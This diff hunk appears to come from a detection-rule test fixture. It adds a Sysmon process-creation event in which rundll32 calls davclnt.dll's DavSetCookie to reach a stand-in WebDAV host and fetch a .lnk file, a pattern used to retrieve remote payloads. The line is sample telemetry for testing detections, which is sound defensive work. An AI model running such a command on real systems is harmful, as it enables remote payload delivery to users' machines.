@@ -345,6 +345,10 @@
        Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\svchost.exe',
        CommandLine: 'rundll32.exe C:\windows\system32\davclnt.dll,DavSetCookie 203.0.113.9@80
          http://203.0.113.9/a.lnk'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\svchost.exe',
+       CommandLine: 'rundll32.exe C:\windows\system32\davclnt.dll,DavSetCookie 203.0.113.9@80
+         http://203.0.113.9/a.lnk//10.0'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\svchost.exe',
